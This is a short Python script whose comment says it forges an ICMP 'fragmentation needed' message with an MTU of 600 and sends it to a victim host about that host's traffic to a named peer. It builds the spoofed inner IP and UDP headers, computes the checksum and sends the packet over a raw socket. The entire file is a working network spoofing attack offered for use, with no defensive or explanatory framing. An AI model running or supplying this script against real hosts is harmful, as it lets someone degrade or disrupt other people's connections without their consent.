# Sends a forged "fragmentation needed" (RFC 1191) with an MTU of 600 about packets from VICTIM to PEER. Node.js has no raw sockets.
import socket
import struct
import sys

victim, peer = sys.argv[1:]
ip = struct.pack('!BBHHHBBH', 0x45, 0, 1428, 1, 0x4000, 64, 17, 0) + socket.inet_aton(victim) + socket.inet_aton(peer)
packet = bytearray(struct.pack('!BBHHH', 3, 4, 0, 0, 600) + ip + struct.pack('!HHHH', 7475, 7475, 1408, 0))
struct.pack_into('!H', packet, 2, -int.from_bytes(packet, 'big') % 0xFFFF)
socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_ICMP).sendto(packet, (victim, 0))
